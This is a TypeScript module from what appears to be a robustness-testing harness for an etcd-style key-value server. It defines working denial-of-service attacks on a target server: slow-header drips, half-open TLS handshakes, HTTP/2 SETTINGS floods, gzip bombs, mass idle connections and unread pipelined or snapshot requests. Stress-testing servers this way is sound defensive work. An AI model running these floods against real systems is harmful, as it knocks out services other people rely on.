/** On connections: what is sent before any request is understood, or beside it. */

import type { Socket } from "node:net";
import { connect as connectOverTls } from "node:tls";
import { gzipSync } from "node:zlib";
import { kv, maintenance, watch } from "@etcd-ts/api";
import { encodeHeaderBlock } from "@etcd-ts/grpc";
import { Flag, FrameType, SettingsId } from "../generator/frames.js";
import { type Attack, sleep, sleepUntil, type Victim } from "./attack.js";
import { callHeaders, callMessage, dial, frame, greeting, send, settings } from "./raw-client.js";

const dialsAtOnce = 200;

/** Opens connections that begin with `bytes`, and keeps them. */
async function dialMany(victim: Pick<Victim, "host" | "port">, count: number, bytes: Uint8Array): Promise<Socket[]> {
  const sockets: Socket[] = [];
  while (sockets.length < count) {
    const some = await Promise.all(
      Array.from({ length: Math.min(dialsAtOnce, count - sockets.length) }, () => dial(victim)),
    );
    const open = some.filter((socket) => socket !== undefined);
    for (const socket of open) if (bytes.length > 0) void send(socket, bytes);
    if (open.length === 0) break;
    sockets.push(...open);
  }
  return sockets;
}

/** The same again and again on some connections, which are opened anew when the server has closed them. */
async function pour(victim: Victim, connections: number, endsAtMs: number, begin: Uint8Array, next: () => Uint8Array) {
  const one = async (): Promise<void> => {
    while (performance.now() < endsAtMs) {
      const socket = await dial(victim);
      if (socket === undefined) {
        await sleep(50);
        continue;
      }
      void send(socket, begin);
      while (!socket.destroyed && performance.now() < endsAtMs) {
        await Promise.race([send(socket, next()), sleepUntil(endsAtMs)]);
      }
      socket.destroy();
    }
  };
  await Promise.all(Array.from({ length: connections }, one));
}

async function manySettings(victim: Victim, endsAtMs: number): Promise<void> {
  const socket = await dial(victim);
  if (socket === undefined) return;
  await send(socket, greeting);
  const streams = Array.from({ length: 5000 }, (_, i) => callHeaders(2 * i + 1, watch.watch.path));
  await send(socket, Buffer.concat(streams));
  const windows = Array.from({ length: 2700 }, (_, i) => [SettingsId.initialWindowSize, 1000 + (i % 2)] as const);
  await send(socket, Buffer.concat(Array.from({ length: 19 }, () => settings(windows))));
  await sleepUntil(endsAtMs);
}

/** The beginning of a TLS client's hello: the server waits for the rest. */
const halfHello = Uint8Array.of(0x16, 3, 1, 1, 0, 1, 0, 0, 0xfc, 3, 3);

/** Headers that never end, a byte of them now and then. */
async function drip(victim: Pick<Victim, "host" | "port">, endsAtMs: number): Promise<void> {
  const head = Buffer.from("POST /v3/kv/range HTTP/1.1\r\nhost: 127.0.0.1\r\nx: ");
  const sockets = await dialMany(victim, 3000, head);
  while (performance.now() < endsAtMs) {
    for (const socket of sockets) void send(socket, "y");
    await sleep(500);
  }
}

/** 60 MB of zeros in 58 KB, which fit into the first window. */
const bomb = gzipSync(Buffer.alloc(58_000_000), { level: 9 });

async function bombs(victim: Victim, endsAtMs: number): Promise<void> {
  const request = Buffer.concat([
    greeting,
    callHeaders(1, kv.put.path, [["grpc-encoding", "gzip"]]),
    callMessage(1, bomb, { compressed: true }),
  ]);
  const one = async (): Promise<void> => {
    while (performance.now() < endsAtMs) {
      const socket = await dial(victim);
      if (socket !== undefined) await send(socket, request);
      await sleep(20);
      socket?.destroy();
    }
  };
  await Promise.all(Array.from({ length: 20 }, one));
}

async function largeHeaders(victim: Victim, endsAtMs: number): Promise<void> {
  const more = Array.from({ length: 90 }, (_, i) => [`x-${i}`, "v".repeat(100)] as const);
  let id = 1;
  const requests = (): Uint8Array =>
    Buffer.concat(
      Array.from({ length: 10 }, () => {
        id += 2;
        return Buffer.concat([callHeaders(id, "/no/Such", more), frame(FrameType.data, Flag.endStream, id)]);
      }),
    );
  await pour(victim, 1, endsAtMs, greeting, requests);
}

async function unreadSnapshots(victim: Victim, endsAtMs: number): Promise<void> {
  for (let i = 0; i < 50; i++) {
    const socket = await dial(victim, false);
    if (socket === undefined) continue;
    const calls = Array.from({ length: 20 }, (_, n) => {
      const id = 2 * n + 1;
      return Buffer.concat([callHeaders(id, maintenance.snapshot.path), callMessage(id, new Uint8Array(0))]);
    });
    void send(socket, Buffer.concat([greeting, ...calls]));
  }
  await sleepUntil(endsAtMs);
}

/** So many requests on each of 50 connections. */
function pipeline(count: number): Attack["run"] {
  return async (victim, endsAtMs) => {
    const requests = Buffer.from("GET /metrics HTTP/1.1\r\nhost: 127.0.0.1\r\n\r\n".repeat(count));
    const sockets = await Promise.all(Array.from({ length: 50 }, () => dial(victim, false)));
    // Until all are accepted, so that their requests come in one turn.
    await sleep(200);
    for (const socket of sockets) if (socket !== undefined) void send(socket, requests);
    await sleepUntil(endsAtMs);
  };
}

/** A hundred requests at once on each of 50 connections of HTTP/2. */
async function getMany(path: string, victim: Victim, endsAtMs: number): Promise<void> {
  const headers = { ":method": "GET", ":scheme": "http", ":path": path, ":authority": victim.host };
  const block = encodeHeaderBlock(Object.entries(headers).map(([name, value]) => ({ name, value })));
  const request = (i: number): Uint8Array =>
    frame(FrameType.headers, Flag.endHeaders | Flag.endStream, 2 * i + 1, block);
  await dialMany(victim, 50, Buffer.concat([greeting, ...Array.from({ length: 100 }, (_, i) => request(i))]));
  await sleepUntil(endsAtMs);
}

export const transportAttacks: Readonly<Record<string, Attack>> = {
  calm: {
    what: "nothing: what the honest clients cost by themselves",
    run: (_victim, endsAtMs) => sleepUntil(endsAtMs),
  },
  settings: { what: "5 000 streams, then 51 300 window sizes in 19 SETTINGS frames", run: manySettings },
  "idle-connections": {
    what: "10 000 connections that say hello and no more",
    run: async (victim, endsAtMs) => {
      await dialMany(victim, 10_000, greeting);
      await sleepUntil(endsAtMs);
    },
  },
  "tls-calm": {
    what: "nothing, over TLS",
    overTls: true,
    run: (_victim, endsAtMs) => sleepUntil(endsAtMs),
  },
  "tls-connects": {
    what: "500 connections to a TLS port, closed without a word",
    overTls: true,
    run: async (victim, endsAtMs) => {
      for (const socket of await dialMany(victim, 500, new Uint8Array(0))) socket.destroy();
      await sleepUntil(endsAtMs);
    },
  },
  "tls-half-open": {
    what: "3 000 TLS handshakes that stop after their first bytes",
    overTls: true,
    run: async (victim, endsAtMs) => {
      await dialMany(victim, 3000, halfHello);
      await sleepUntil(endsAtMs);
    },
  },
  "tls-handshakes": {
    what: "whole TLS handshakes, 20 at a time, each closed at once",
    overTls: true,
    run: async ({ host, port }, endsAtMs) => {
      const one = (): Promise<void> =>
        new Promise((resolve) => {
          const socket = connectOverTls({ host, port, rejectUnauthorized: false }, () => socket.destroy());
          socket.on("error", () => undefined);
          socket.on("close", () => resolve());
        });
      const repeat = async (): Promise<void> => {
        while (performance.now() < endsAtMs) await one();
      };
      await Promise.all(Array.from({ length: 20 }, repeat));
    },
  },
  "slow-headers": { what: "3 000 HTTP/1.1 requests whose headers never end", run: drip },
  "slow-headers-peer": {
    what: "the same on the port between members",
    run: ({ host, peerPort }, endsAtMs) => drip({ host, port: peerPort }, endsAtMs),
  },
  pipelining: {
    what: "HTTP/1.1 requests for all metrics, one behind the other, responses unread",
    run: pipeline(1000),
  },
  "short-pipelines": { what: "the same, but no more than a connection may have waiting", run: pipeline(100) },
  scrapes: { what: "5 000 requests for all metrics at once", run: (...order) => getMany("/metrics", ...order) },
  "console-files": {
    what: "the same for the console's script",
    run: (...order) => getMany("/console/console.js", ...order),
  },
  "gzip-bombs": { what: "requests of 58 MB in 58 KB, 20 at a time", run: bombs },
  "large-headers": { what: "calls with 10 KB of headers each, as fast as they are taken", run: largeHeaders },
  "unread-snapshots": { what: "1 000 calls for the whole database, unread", keys: 50_000, run: unreadSnapshots },
};
